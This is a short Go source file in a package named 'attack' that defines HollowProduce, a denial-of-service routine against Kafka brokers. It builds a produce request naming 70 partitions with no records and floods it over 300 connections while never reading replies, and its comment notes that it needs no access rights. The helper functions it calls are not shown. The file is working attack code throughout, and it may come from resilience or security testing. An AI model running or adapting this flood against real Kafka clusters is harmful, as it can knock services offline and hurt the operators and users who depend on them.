package attack

import (
	"context"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// HollowProduce fills 300 connections with small requests that name partitions
// and have no records for them, and reads no reply. It needs no rights.
func HollowProduce(ctx context.Context, t Target) error {
	req := kmsg.NewPtrProduceRequest()
	req.Version, req.Acks = 9, -1
	req.Topics = []kmsg.ProduceRequestTopic{{Topic: t.Topic, Partitions: make([]kmsg.ProduceRequestTopicPartition, 70)}}
	return crowd(ctx, 300, t.dial, neverReading(frame(req)))
}
